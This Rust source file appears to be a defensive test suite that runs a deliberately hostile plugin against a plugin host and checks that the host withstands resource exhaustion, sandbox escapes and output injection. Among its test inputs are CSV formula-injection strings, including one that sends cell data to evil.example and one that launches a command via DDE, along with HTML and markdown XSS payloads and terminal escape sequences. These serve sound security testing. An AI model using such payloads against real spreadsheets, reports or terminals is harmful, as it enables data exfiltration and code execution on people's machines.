//! Plugins that take more than their share while they run, or whose output deceives people.

use inquisitor_tests::http::{Request, ask};
use inquisitor_tests::server::PATIENCE;
use serde_json::{Value, json};

use super::Attack;
use super::By::Author;
use super::host::{at_once, files, inquiry};

pub(crate) const ATTACKS: &[Attack] = &[
    (Author, "plugins that compute keep all processors", |host| {
        let spins = behaves(&json!({ "behaviour": "endless-loop" }));
        host.meanwhile(&[at_once(spins.clone(), 50), at_once(spins, 50)]);
    }),
    (Author, "plugins spin while they are opened", |host| {
        let mut spins = behaves(&json!({}));
        spins["instruments"][0]["parameters"] = json!({ "behaviour": "endless-loop" });
        host.meanwhile(&[at_once(spins, 50)]);
    }),
    (Author, "the host looks for rows that are not there", |host| {
        let mut looks = behaves(&json!({ "behaviour": "no-such-row" }));
        let parameters = json!({ "count": 100_000_000 });
        looks["substrate"] =
            json!({ "source": { "type": "synthetic", "generator": "echo", "parameters": parameters } });
        host.meanwhile(&[at_once(looks, 8)]);
    }),
    (Author, "the host skips a line that never ends", |host| {
        let file = host.shared("acme/endless.csv");
        let size = json!({ "behaviour": "set-size", "target": file, "count": 1_u64 << 43 });
        assert!(host.misbehave(&files(&host.shared("acme"), false), &size).contains("completed"));
        let mut looks = behaves(&json!({ "behaviour": "no-such-row" }));
        for (format, more) in
            [("csv", json!({})), ("jsonl", json!({})), ("csv", json!({ "delimiter": "whitespace" }))]
        {
            let mut parameters = json!({ "format": format, "skip_rows": 1, "columns": ["message"] });
            parameters.as_object_mut().unwrap().extend(more.as_object().unwrap().clone());
            looks["substrate"] =
                json!({ "source": { "type": "file", "path": "acme/endless.csv", "parameters": parameters } });
            let told = host.told(&host.acme, &at_once(looks.clone(), 4));
            assert!(told.contains("longer than"), "{told}");
        }
        std::fs::remove_file(file).unwrap();
    }),
    (Author, "headers of requests that are never sent fill the host's memory", |host| {
        host.meanwhile(&[small(&json!({ "behaviour": "hold-headers", "count": 1000 }), 75)]);
    }),
    (Author, "one text in the plugin is many in the host", |host| {
        let often = small(&json!({ "behaviour": "one-text-often", "count": 100 }), 75);
        host.meanwhile(&[often]);
    }),
    (Author, "plugins hold all files that the host can open", |host| {
        let mut holds = small(
            &json!({ "behaviour": "hold-files", "target": host.shared("acme/data.csv"), "count": 1000 }),
            20,
        );
        holds["capabilities"] = files(&host.shared("acme"), true);
        host.meanwhile(&[holds]);
    }),
    (Author, "plugins hold sockets without a grant", |host| {
        host.meanwhile(&[small(&json!({ "behaviour": "sockets", "count": 1000 }), 75)]);
    }),
    (Author, "a plugin waits for others to connect to the host", |host| {
        for port in [0, 8125] {
            let told =
                host.misbehave(&json!({ "tcp": ["*:*"] }), &json!({ "behaviour": "listen", "count": port }));
            assert!(!told.contains("listens"), "{told}");
        }
    }),
    (Author, "a file that may be read gets a name where one may write", |host| {
        let (readable, writable) = (host.shared("acme/kept"), host.shared("acme/open"));
        std::fs::create_dir_all(&readable).unwrap();
        std::fs::create_dir_all(&writable).unwrap();
        std::fs::write(readable.join("reference"), "as it was").unwrap();
        let grants = json!({ "files": [
            { "path": readable, "read_only": true }, { "path": writable, "read_only": false },
        ] });
        let link = json!({ "behaviour": "hard-link", "target": readable.join("reference"), "to": writable.join("x") });
        host.misbehave(&grants, &link);
        assert_eq!(std::fs::read_to_string(readable.join("reference")).unwrap(), "as it was");
    }),
    (Author, "a plugin logs without end", |host| {
        for behaviour in ["log-flood", "stdout"] {
            let id =
                host.run(&host.acme, &behaves(&json!({ "behaviour": behaviour, "count": 900_000 }))).unwrap();
            let logs = host.ask(&host.acme, "GET", &format!("/v1/inquiries/{id}/steps/0/logs"), b"");
            assert!(logs.body.len() < 4 << 20, "{} bytes", logs.body.len());
        }
        let log = host.server.log();
        assert!(!log.contains("of a flood") && !log.contains("stdout 1"), "it is in the host's own log");
    }),
    (Author, "a text commands the terminal of who reads it", |host| {
        let text = "\u{1b}[2J\u{1b}]0;owned\u{7}\u{9b}31m\u{202e}DEIFIREV";
        let id = host.run(&host.acme, &behaves(&json!({ "behaviour": "say", "target": text }))).unwrap();
        for part in ["events", "readings", "findings", "show"] {
            let shown = host.server.run(["inquiry", part, &id]);
            let is_hidden = |c: char| (c.is_control() && c != '\n') || c == '\u{202e}';
            assert!(
                !shown.stdout.contains(is_hidden) && !shown.stderr.contains(is_hidden),
                "{part}: {shown:?}"
            );
        }
    }),
    (Author, "numbers at the edge of what there is break the finding", |host| {
        let told = host.told(&host.acme, &behaves(&json!({ "behaviour": "extremes" })));
        assert!(told.contains("completed"), "{told}");
        let mut asks = behaves(&json!({ "behaviour": "extremes" }));
        asks["requirements"] = json!([{ "id": "q", "quantity": "mischief", "max": 1.0 }]);
        let told = host.told(&host.acme, &asks);
        assert!(!told.contains("VERIFIED") && told.contains("verdict"), "{told}");
    }),
    (Author, "what is no number is a reading", |host| {
        let told = host.misbehave(&json!({}), &json!({ "behaviour": "not-finite" }));
        assert!(told.contains("the value is NaN"), "{told}");
    }),
    (Author, "millions of readings keep the host from others", |host| {
        let many = json!({ "behaviour": "huge-series", "count": 1_000_000 });
        host.meanwhile(&[at_once(behaves(&many), 6), at_once(behaves(&many), 6)]);
    }),
    (Author, "a text becomes a formula in who opens the table", |host| {
        for formula in [
            "=HYPERLINK(\"http://evil.example/?\"&A1)",
            "+1+cmd|' /C calc'!A0",
            "-2+3",
            "@SUM(1)",
            "\t=1+1",
            "\r=1+1",
        ] {
            let id =
                host.run(&host.acme, &behaves(&json!({ "behaviour": "say", "target": formula }))).unwrap();
            let table = host.ask(&host.acme, "GET", &format!("/v1/inquiries/{id}/readings?format=csv"), b"");
            let table = String::from_utf8(table.body).unwrap();
            assert!(!table.contains(&format!("\"{}", formula.replace('"', "\"\""))), "{table}");
        }
    }),
    (Author, "a text becomes markup in a report", |host| {
        let markup = "</pre><script>alert(1)</script><img src=x onerror=alert(1)> ![x](http://evil.example/x.png) [y](javascript:z)";
        let mut says = behaves(&json!({ "behaviour": "say", "target": markup }));
        says["protocol"]["phases"][0]["steps"][0]["name"] = json!("<script>alert(2)</script>");
        let report = |kind: &str, format: &str| json!({ "type": kind, "format": format });
        says["reporting"] = json!({ "artifacts": [
            report("detailed_report", "html"), report("detailed_report", "markdown"),
            report("compliance_report", "html"), report("console_summary", "markdown"),
        ] });
        let id = host.run(&host.acme, &says).unwrap();
        let path = format!("/v1/inquiries/{id}/artifacts");
        let listed = host.ask(&host.acme, "GET", &path, b"").json();
        let names: Vec<&str> =
            listed["items"].as_array().unwrap().iter().map(|item| item["name"].as_str().unwrap()).collect();
        assert_eq!(names.len(), 4, "{listed}");
        for name in names {
            let answer = host.ask(&host.acme, "GET", &format!("{path}/{name}"), b"");
            let text = String::from_utf8(answer.body.clone()).unwrap();
            if name.ends_with("html") {
                assert!(!text.contains("<script>") && !text.contains("<img src=x"), "{text}");
                let policy = answer.header("content-security-policy").unwrap_or_default();
                assert!(
                    policy.contains("default-src 'none'") || policy.contains("sandbox"),
                    "{:?}",
                    answer.headers
                );
            } else {
                // Markup in code blocks, fenced or indented, is harmless.
                let outside: String = text.split("```").step_by(2).collect();
                let outside: String = outside.lines().filter(|line| !line.starts_with("    ")).collect();
                assert!(!outside.contains("<script>") && !outside.contains("![x](http"), "{text}");
            }
        }
    }),
    (Author, "a plugin that waits takes the places of those that work", |host| {
        let sleeps = small(&json!({ "behaviour": "sleep", "count": 25_000 }), 100);
        host.meanwhile(&[sleeps.clone(), sleeps]);
    }),
    (Author, "a plugin dies on purpose to keep others from it", |host| {
        let id = host.submit(&host.acme, &at_once(behaves(&json!({ "behaviour": "panic" })), 30)).unwrap();
        let path = format!("/v1/inquiries/{id}");
        // So many that the plugin is left alone. The other steps wait for it, which may take a minute.
        host.server.until("the plugin's deaths", || {
            let inquiry = host.ask(&host.acme, "GET", &path, b"").json();
            let steps = inquiry["step_details"].as_array()?;
            (steps.iter().filter(|step| step["outcome"] == "trap").count() >= 5).then_some(())
        });
        let works = host.told(&host.pharma, &behaves(&json!({ "behaviour": "none" })));
        assert!(works.contains("completed"), "{works}");
        host.ask(&host.acme, "POST", &format!("{path}/cancel"), b"");
    }),
    (Author, "a plugin learns who else is there", |host| {
        let told = host.misbehave(&json!({}), &json!({ "behaviour": "environment" }));
        assert!(told.contains("[] [] 0"), "no variable, no argument, no folder: {told}");
        let metrics = ask(host.address(), &Request::get("/metrics"), PATIENCE).unwrap();
        assert!(!String::from_utf8_lossy(&metrics.body).contains("pharma"));
    }),
];

/// An inquiry in which the hostile plugin does this.
fn behaves(parameters: &Value) -> Value {
    inquiry("hostile", &json!({}), parameters)
}

/// An inquiry that does this `steps` times at once, with little memory for each.
fn small(parameters: &Value, steps: usize) -> Value {
    let mut manifest = at_once(behaves(parameters), steps);
    manifest["limits"] = json!({ "memory": "2MiB" });
    manifest
}
